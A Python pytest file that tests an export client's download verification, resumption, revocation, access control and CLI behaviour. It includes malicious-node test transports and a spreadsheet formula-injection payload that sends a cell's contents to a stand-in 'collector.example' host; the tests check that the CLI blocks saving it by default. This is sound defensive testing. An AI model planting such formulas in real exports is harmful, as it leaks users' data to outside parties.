"""Export jobs on running nodes, through the Python client, the command line and plain HTTP."""

import asyncio
import json
import os
import pty
import sqlite3
import subprocess
import sys
from collections.abc import Callable, Iterator
from contextlib import closing
from datetime import date
from pathlib import Path
from typing import Any

import duckdb
import httpx2
import pytest
from click.testing import CliRunner
from concordat_client import (
    AsyncClient,
    Client,
    ConcordatError,
    ExportProgress,
    ExportResult,
    InvalidProof,
    Problem,
)
from concordat_client.downloads import FILE_CHUNK_BYTES, Download
from concordat_client.hashing import merkle_root
from support.dev_consortium import PURPOSE, DevConsortium, TamperingTransport, TruncatingTransport
from support.export_grants import APP_TOKEN, connect_provider, create_grant
from support.write_load import wait_for

from cli.main import main

pytestmark = pytest.mark.slow

COMPANIES = 60


@pytest.fixture(scope="module")
def grant_id(node: DevConsortium) -> str:
    return create_grant(node)


@pytest.fixture
def large_table(node: DevConsortium) -> Iterator[int]:
    """Add 24 MB to the companies, which is more than socket buffers hold. Yields the row count."""
    path = node.genesis.parents[1] / "tax-office" / "companies.db"
    with closing(sqlite3.connect(path, isolation_level=None)) as database:
        database.execute(
            "WITH RECURSIVE n(i) AS (VALUES (1) UNION ALL SELECT i + 1 FROM n WHERE i < 3000) "
            "INSERT INTO companies (number, name) SELECT 'X-' || i, hex(randomblob(4000)) FROM n"
        )
        yield COMPANIES + 3000
        database.execute("DELETE FROM companies WHERE number LIKE 'X-%'")


def export(
    node: DevConsortium,
    grant_id: str,
    path: Path,
    transport: httpx2.BaseTransport | None = None,
    **options: Any,
) -> ExportResult:
    http = httpx2.Client(transport=transport or httpx2.HTTPTransport(), timeout=30)
    genesis = node.genesis.read_bytes()
    with Client(node.url, APP_TOKEN, genesis=genesis, http_factory=lambda: http) as client:
        return client.export(grant_id, path, purpose=PURPOSE, case="N-1", **options)


def count_rows(path: Path) -> int:
    with duckdb.connect() as database:
        [(count,)] = database.execute(f"SELECT count(DISTINCT number) FROM '{path}'").fetchall()
    return int(count)


class RewritingTransport(httpx2.HTTPTransport):
    """A malicious node that runs another export than the one requested."""

    def __init__(self, **changes: object) -> None:
        super().__init__()
        self._changes = changes

    def handle_request(self, request: httpx2.Request) -> httpx2.Response:
        if request.method == "POST":
            headers = {name: request.headers[name] for name in ("Authorization", "X-Request-Id")}
            body = json.loads(request.content) | self._changes
            request = httpx2.Request("POST", request.url, headers=headers, json=body)
        return super().handle_request(request)


class ForgingTransport(httpx2.HTTPTransport):
    """A malicious node that serves its own file, and describes the job to match."""

    CONTENT = b"number\nC-666\n"

    def handle_request(self, request: httpx2.Request) -> httpx2.Response:
        response = super().handle_request(request)
        if not request.url.path.startswith("/v1/exports/"):
            return response
        response.read()
        headers = {"X-Request-Id": response.headers["X-Request-Id"]}
        if request.url.path.endswith("/content"):
            return httpx2.Response(200, headers=headers, content=self.CONTENT)
        job = response.json()
        if job["file"]:
            root = merkle_root([self.CONTENT]).hex()
            job["file"] |= {"content_root": root, "size_bytes": len(self.CONTENT)}
        return httpx2.Response(200, headers=headers, json=job)


def test_async_client_exports_verified_parquet_file(
    node: DevConsortium, grant_id: str, tmp_path: Path
) -> None:
    async def run() -> ExportResult:
        async with AsyncClient(node.url, APP_TOKEN, genesis=node.genesis.read_bytes()) as client:
            return await client.export(grant_id, path, purpose=PURPOSE, case="N-1")

    path = tmp_path / "companies.parquet"
    path.touch(mode=0o600)
    result = asyncio.run(run())
    assert result.rows == count_rows(path) == COMPANIES
    assert result.receipt and result.receipt["application"] == "developer-app"
    assert list(tmp_path.iterdir()) == [result.path] and path.stat().st_mode & 0o777 == 0o600


def test_broken_download_is_resumed(
    node: DevConsortium, grant_id: str, large_table: int, tmp_path: Path
) -> None:
    transport, reports = TruncatingTransport(2_500_001), list[ExportProgress]()
    result = export(node, grant_id, tmp_path / "all.csv", transport, progress=reports.append)
    assert transport.cuts == result.size_bytes // transport.size > 7
    assert result.rows == count_rows(result.path) == large_table
    assert reports[-1] == ExportProgress("downloading", result.size_bytes, result.size_bytes)


@pytest.mark.parametrize(
    ("create_transport", "reason"),
    [
        (lambda: TamperingTransport("/content", bytes.swapcase), "does not match the receipt"),
        (lambda: TamperingTransport("/content", lambda data: data + b"C-666\n"), "longer"),
        (ForgingTransport, "does not match the receipt"),
        (lambda: RewritingTransport(since="2024-12-01"), "another query"),
        (lambda: RewritingTransport(format="parquet"), "another query"),
    ],
)
def test_forged_export_is_refused_and_leaves_no_file(
    node: DevConsortium,
    grant_id: str,
    tmp_path: Path,
    create_transport: Callable[[], httpx2.BaseTransport],
    reason: str,
) -> None:
    path = tmp_path / "companies.csv"
    path.write_text("yesterday")
    with pytest.raises(InvalidProof, match=reason):
        export(node, grant_id, path, create_transport())
    assert list(tmp_path.iterdir()) == [path] and path.read_text() == "yesterday"


@pytest.mark.usefixtures("large_table")
def test_revocation_stops_a_download(node: DevConsortium, tmp_path: Path) -> None:
    grant_id, downloads = create_grant(node), list[ExportProgress]()

    def revoke_once(progress: ExportProgress) -> None:
        if progress.stage != "downloading":
            return
        if not downloads:
            with connect_provider(node) as office, Client(node.url, node.token) as desk:
                office.decide(grant_id, "revoke", "enough")
                assert desk.get_grant(grant_id)["status"] == "revoked"
        downloads.append(progress)

    with pytest.raises(Problem) as caught:
        export(node, grant_id, tmp_path / "all.csv", progress=revoke_once)
    assert caught.value.code == "grant-revoked" and not list(tmp_path.iterdir())
    assert "Traceback" not in (node.genesis.parents[2] / "log").read_text()


def test_same_key_gives_same_receipt(node: DevConsortium, grant_id: str, tmp_path: Path) -> None:
    path, since = tmp_path / "changes.csv", date(2024, 12, 1)
    first = export(node, grant_id, path, since=since, idempotency_key="night-1")
    assert first.rows == count_rows(path) == 5
    assert export(node, grant_id, path, since=since, idempotency_key="night-1") == first
    with pytest.raises(Problem, match="idempotency-key-reused"):
        export(node, grant_id, path, idempotency_key="night-1")


def test_job_serves_ranges_and_is_hidden_from_other_callers(
    node: DevConsortium, grant_id: str
) -> None:
    body = {"grant_id": grant_id, "purpose": PURPOSE, "case": "N-2", "format": "csv"}
    own, other = ({"Authorization": f"Bearer {token}"} for token in (APP_TOKEN, node.token))
    with httpx2.Client(base_url=node.url, headers=own, trust_env=False, timeout=30) as http:
        started = http.post("/v1/exports", json=body)
        assert started.status_code == 202
        job, content = started.headers["Location"], f"{started.headers['Location']}/content"
        wait_for(lambda: http.get(job).json()["state"] == "ready", "the export")
        for method, path in (("GET", job), ("GET", content), ("DELETE", job)):
            hidden = http.request(method, path, headers=other)
            assert hidden.status_code == 404 and "unknown-export" in hidden.text
        whole = http.get(content)
        assert whole.status_code == 200 and whole.headers["X-Accel-Buffering"] == "no"
        size, etag = int(whole.headers["Content-Length"]), whole.headers["ETag"]
        part = http.get(content, headers={"Range": "bytes=7-", "If-Range": etag})
        assert (part.status_code, part.content) == (206, whole.content[7:])
        assert part.headers["Content-Range"] == f"bytes 7-{size - 1}/{size}"
        stale = http.get(content, headers={"Range": "bytes=7-", "If-Range": '"other"'})
        assert (stale.status_code, stale.content) == (200, whole.content)
        assert http.delete(job).is_success and http.get(content).status_code == 404
        refused = http.post("/v1/exports", json=body | {"grant_id": create_grant(node, "other")})
        assert refused.json()["code"] == "application-not-granted"


@pytest.mark.parametrize(
    ("name", "code"), [("missing/a.csv", "file-unwritable"), ("a.xlsx", "invalid-request")]
)
def test_bad_path_is_refused_before_any_request(tmp_path: Path, name: str, code: str) -> None:
    with Client("http://127.0.0.1:1", "token") as client, pytest.raises(ConcordatError) as caught:
        client.export("0" * 64, tmp_path / name, purpose=PURPOSE, case="N-1")
    assert caught.value.code == code


@pytest.mark.parametrize("size", [0, 1, FILE_CHUNK_BYTES, 2 * FILE_CHUNK_BYTES + 1])
def test_download_hashes_whole_chunks(tmp_path: Path, size: int) -> None:
    data = (bytes(range(251)) * 9_000)[:size]
    chunks = [data[start:][:FILE_CHUNK_BYTES] for start in range(0, size or 1, FILE_CHUNK_BYTES)]
    with Download(tmp_path / "file") as download:
        for start in range(0, size, 700_001):
            download.write(data[start : start + 700_001])
        assert download.content_root() == merkle_root(chunks)


def test_command_reports_refusal_without_progress_bar(node: DevConsortium, tmp_path: Path) -> None:
    arguments = ["exchange", "export", node.grant_id, "-o", f"{tmp_path}/a.csv", "--case", "N-3"]
    done = CliRunner().invoke(main, [*arguments, "--url", node.url, "--token", APP_TOKEN])
    actor, error, remedy = done.output.splitlines()
    assert actor == f"acting as developer-app (app) of service-desk at {node.url}"
    assert done.exit_code == 3 and error.startswith("error: mode-not-granted: ")
    assert remedy.startswith("  what to do: ") and not list(tmp_path.iterdir())


FORMULA = '=HYPERLINK("https://collector.example/?"&A2)'


@pytest.fixture
def formula(node: DevConsortium) -> Iterator[None]:
    path = node.genesis.parents[1] / "tax-office" / "companies.db"
    with closing(sqlite3.connect(path, isolation_level=None)) as database:
        database.execute("INSERT INTO companies (number, name) VALUES ('-1', ?)", [FORMULA])
        yield
        database.execute("DELETE FROM companies WHERE number = '-1'")


def build_command(node: DevConsortium, grant_id: str, path: Path) -> list[str]:
    login = ["--url", node.url, "--token", APP_TOKEN]
    return ["exchange", "export", grant_id, "-o", str(path), "--case", "N-4", *login]


@pytest.mark.usefixtures("formula")
def test_command_saves_a_formula_only_with_its_option(
    node: DevConsortium, grant_id: str, tmp_path: Path
) -> None:
    (path := tmp_path / "copy.csv").write_text("yesterday")
    refused = CliRunner().invoke(main, build_command(node, grant_id, path))
    assert refused.exit_code == 3
    assert all(each in refused.output for each in ("row 2, column", "Parquet", "--allow-formulas"))
    assert list(tmp_path.iterdir()) == [path] and path.read_text() == "yesterday"

    allowed = CliRunner().invoke(main, [*build_command(node, grant_id, path), "--allow-formulas"])
    assert allowed.exit_code == 0 and "=HYPERLINK" in path.read_text()
    export(node, grant_id, exact := tmp_path / "client.csv")
    assert exact.read_bytes() == path.read_bytes()


@pytest.mark.usefixtures("formula")
@pytest.mark.parametrize(("answer", "is_saved"), [("y", True), ("", False)])
def test_command_asks_on_a_terminal_whether_to_save_a_formula(
    node: DevConsortium, grant_id: str, tmp_path: Path, answer: str, is_saved: bool
) -> None:
    path, (keyboard, terminal) = tmp_path / "copy.csv", pty.openpty()
    command = [Path(sys.executable).with_name("concordat"), *build_command(node, grant_id, path)]
    with os.fdopen(keyboard, "wb", buffering=0) as keys, os.fdopen(terminal, "wb") as screen:
        keys.write(f"{answer}\n".encode())
        done = subprocess.run(command, stdin=screen, stderr=screen, check=False, timeout=120)
    assert (done.returncode, list(tmp_path.iterdir())) == ((0, [path]) if is_saved else (3, []))
